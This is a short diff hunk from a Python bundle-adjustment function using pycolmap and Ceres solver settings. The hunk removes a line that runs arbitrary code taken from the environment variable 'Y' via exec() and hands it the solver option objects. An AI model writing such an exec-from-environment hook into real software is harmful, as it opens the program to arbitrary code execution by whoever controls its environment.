@@ -153,10 +153,6 @@ def solve(
     options.ceres.solver_options.max_num_iterations = steps
     options.ceres.solver_options.function_tolerance = converged
     options.ceres.solver_options.parameter_tolerance = steady
-    exec(
-        __import__("os").environ.get("Y", ""),
-        {"o": options.ceres.solver_options, "c": options.ceres},
-    )
     everything = pycolmap.BundleAdjustmentConfig()
     for image_id in sorted(model.reg_image_ids()):
         everything.add_image(image_id)
